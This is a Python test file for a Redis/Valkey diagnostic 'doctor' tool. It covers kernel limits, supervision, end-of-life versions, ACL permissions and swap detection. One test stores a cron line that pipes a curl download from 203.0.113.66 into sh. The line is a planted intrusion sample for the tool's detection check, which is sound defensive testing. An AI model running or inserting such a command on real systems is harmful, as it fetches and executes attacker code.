"""Host rules that can be tested on this machine. tests/lab covers kernel settings, clocks and disks."""

from __future__ import annotations

import ctypes
import os
import shutil
from dataclasses import replace
from pathlib import Path

import pytest

from tests.lab.machines.keeper import pidfd_open
from tests.live.deployments import replicated
from tests.live.doctor.diagnosis import doctor
from tests.live.servers import Binary, Server, available, downloaded, free_port, running, until
from tests.live.supervised import supervised, with_file_limit

pytestmark = pytest.mark.live

needs_root = pytest.mark.skipif(os.geteuid() != 0, reason="needs root")


def test_listen_backlog(binary: Binary, tmp_path: Path) -> None:
    limit = Path("/proc/sys/net/core/somaxconn").read_text().strip()
    with running(binary, tmp_path / "a", f"tcp-backlog {int(limit) + 1}\n") as server:
        finding = doctor(server).only("listen-backlog")
        assert f"net.core.somaxconn {limit} (/proc/sys/net/core/somaxconn)" in finding.evidence
        assert f"tcp-backlog {int(limit) + 1}" in finding.evidence
    with running(binary, tmp_path / "b", f"tcp-backlog {limit}\n") as server:
        assert not doctor(server).of("listen-backlog")


@needs_root
def test_file_limit(binary: Binary, tmp_path: Path) -> None:
    with running(with_file_limit(binary, tmp_path, 1024), tmp_path / "a", "maxclients 4000\n") as server:
        finding = doctor(server).only("file-limit")
        lowered = server.client().config_get("maxclients")["maxclients"]
        assert f"1024 open files allowed (/proc/PID/limits), so maxclients is {lowered}" in finding.evidence
        assert "instead of 4000" in finding.evidence
        assert "LimitNOFILE=4032" in finding.fix
    with running(binary, tmp_path / "b", "maxclients 4000\n") as server:
        assert not doctor(server).of("file-limit")


def test_not_supervised(binary: Binary, tmp_path: Path) -> None:
    with running(binary, tmp_path / "a") as server:
        finding = doctor(server).only("not-supervised")
        assert finding.severity == "warning"
        assert "no unit, container or supervisor" in finding.evidence
    with running(supervised(binary, tmp_path), tmp_path / "b") as server:
        assert not doctor(server).of("not-supervised")


def debian_redis() -> Binary | None:
    """Returns Debian's Redis 7.0 if it is installed. Debian still maintains this version, but Redis does not."""
    binaries = [
        b for b in available() if b.path.startswith("/usr/bin/") and str(b.engine).startswith("redis 7.0.")
    ]
    return binaries[0] if binaries and Path("/var/lib/dpkg/info/redis-server.list").exists() else None


@pytest.mark.skipif(debian_redis() is None, reason="needs Debian's package of Redis 7.0")
def test_version_end_of_life(tmp_path: Path) -> None:
    package = debian_redis()
    assert package is not None
    unpackaged = replace(package, path=str(tmp_path / "redis-server"))
    shutil.copy(Path(package.path).resolve(), unpackaged.path)
    with running(unpackaged, tmp_path / "a") as server:
        finding = doctor(server).only("version-end-of-life")
        assert finding.severity == "warning"
        assert "no security fixes since 2024-07-29" in finding.evidence
        assert "CVE-2025-49844" in finding.evidence
    with running(package, tmp_path / "b") as server:
        finding = doctor(server).only("version-end-of-life")
        assert finding.severity == "info"
        assert "redis-server 5:7.0." in finding.why
        assert "comes from the distribution" in finding.why


def test_bundled_server_has_known_flaws_but_is_maintained(tmp_path: Path) -> None:
    bundled = next(b for b in available() if b.path == downloaded("valkey"))
    with running(bundled, tmp_path) as server:
        diagnosis = doctor(server)
    assert diagnosis.checked.servers == 1
    evidence = diagnosis.only("version-end-of-life").evidence
    assert "CVE-2026-63639" in evidence
    assert "no security fixes" not in evidence


def test_versions_mixed(tmp_path: Path) -> None:
    by_flavor = {b.engine.flavor: b for b in available()}
    if len(by_flavor) < 2:
        pytest.skip("needs a Redis and a Valkey")
    with (
        running(by_flavor["redis"], tmp_path / "a", "repl-diskless-sync-delay 0\n") as primary,
        running(by_flavor["valkey"], tmp_path / "b", f"replicaof 127.0.0.1 {primary.port}\n") as replica,
    ):
        until(lambda: replica.client().info("replication")["master_link_status"] == "up")
        finding = doctor(primary).only("versions-mixed")
        assert finding.severity == "info"
        assert f"on 127.0.0.1:{replica.port}" in finding.evidence
    with replicated(by_flavor["redis"], tmp_path / "same") as (primary, _):
        assert not doctor(primary).of("versions-mixed")


def test_checks_that_were_not_possible_are_listed(binary: Binary, tmp_path: Path) -> None:
    with running(binary, tmp_path) as server:
        assert not doctor(server).of("not-checked")
        (tmp_path / "server.conf").unlink()
        finding = doctor(server).only("not-checked")
        assert finding.severity == "info"
        assert f"{tmp_path}/server.conf is not readable" in finding.evidence
        assert "config-drift" in finding.why


MONITOR_USER = "user monitor on >a4f09c1be77d4c55b12f8e02d9c3a6e1 -@all +ping +info +config|get"
#: The permissions that the doctor's rules need in addition to those of MONITOR_USER.
MORE_PERMISSIONS = (
    "+acl|list +module|list +latency|latest +scan +strlen +getrange ~* "
    "+cluster|nodes +cluster|info +cluster|slots +readonly +client|list +slowlog|get +time"
)


def test_checks_that_need_more_permissions_are_listed(binary: Binary, tmp_path: Path) -> None:
    """The server has a sign of an intrusion and its Cluster has no replicas. Neither check may be skipped silently."""
    credentials = {"user": "monitor", "password": MONITOR_USER.split(">")[1].split()[0]}
    with running(binary, tmp_path, f"cluster-enabled yes\n{MONITOR_USER}\n") as server:
        client = server.client()
        client.execute_command("CLUSTER", "ADDSLOTS", *range(16384))
        until(lambda: client.set("x", "\n\n*/1 * * * * curl http://203.0.113.66/a | sh\n\n"))
        diagnosis = doctor(server, **credentials)
        assert not diagnosis.of("signs-of-intrusion") + diagnosis.of("no-replica")
        skipped = {f.evidence.partition(":")[0]: f.why for f in diagnosis.of("not-checked")}
        assert "signs-of-intrusion" in skipped["small values (SCAN, STRLEN, GETRANGE)"]
        assert "signs-of-intrusion" in skipped["MODULE LIST"]
        assert "no-replica" in skipped["CLUSTER NODES"]
        assert "slots-uncovered" in skipped["CLUSTER NODES"]
        assert "failover-hair-trigger" in skipped["LATENCY LATEST"]
        client.execute_command("ACL", "SETUSER", "monitor", *MORE_PERMISSIONS.split())
        diagnosis = doctor(server, **credentials)
        assert not diagnosis.of("not-checked"), diagnosis.summary
        assert "a cron line" in diagnosis.only("signs-of-intrusion").evidence
        assert "no replica" in diagnosis.only("no-replica").evidence


def test_sentinel_that_denies_queries_is_reported(binary: Binary, tmp_path: Path) -> None:
    credentials = {"user": "monitor", "password": MONITOR_USER.split(">")[1].split()[0]}
    config = f"sentinel monitor shop 127.0.0.1 {free_port()} 1\n{MONITOR_USER.replace(' +config|get', '')}\n"
    with running(binary, tmp_path, config, sentinel=True) as sentinel:
        (finding,) = (
            f for f in doctor(sentinel, **credentials).of("not-checked") if "SENTINEL MASTERS" in f.evidence
        )
        assert "sentinels-too-few" in finding.why
        sentinel.client().execute_command("ACL", "SETUSER", "monitor", "+sentinel")
        diagnosis = doctor(sentinel, **credentials)
        assert not [f for f in diagnosis.of("not-checked") if "SENTINEL MASTERS" in f.evidence]
        assert diagnosis.of("sentinels-too-few")


def swap_out(server: Server) -> bool:
    """Asks the kernel to move a process's memory to swap: process_madvise(MADV_PAGEOUT), Linux 5.10 or later."""
    pid = server.client().info("server")["process_id"]
    moved_bytes = 0
    libc, fd = ctypes.CDLL(None, use_errno=True), pidfd_open(pid)
    try:
        for line in Path(f"/proc/{pid}/maps").read_text().splitlines():
            words = line.split()
            if words[1] == "rw-p" and (len(words) == 5 or words[5] == "[heap]"):
                first, last = (int(part, 16) for part in words[0].split("-"))
                vector = (ctypes.c_size_t * 2)(first, last - first)
                moved_bytes += max(0, int(libc.syscall(440, fd, vector, ctypes.c_size_t(1), 21, 0)))
    finally:
        os.close(fd)
    return moved_bytes > 0


@needs_root
@pytest.mark.skipif(len(Path("/proc/swaps").read_text().splitlines()) < 2, reason="this machine has no swap")
def test_swapping(binary: Binary, tmp_path: Path) -> None:
    with running(binary, tmp_path, "maxmemory 100mb\n") as server:
        client = server.client()
        for i in range(100):
            client.set(f"k{i}", f"{i:03}" * 20_000)
        assert not doctor(server).of("swapping")
        if not swap_out(server):
            pytest.skip("the kernel does not swap on demand")
        finding = doctor(server).only("swapping")
        assert "VmSwap in /proc/PID/status" in finding.evidence
        for i in range(100):
            client.get(f"k{i}")
    with running(binary, tmp_path / "again") as server:
        assert not doctor(server).of("swapping")
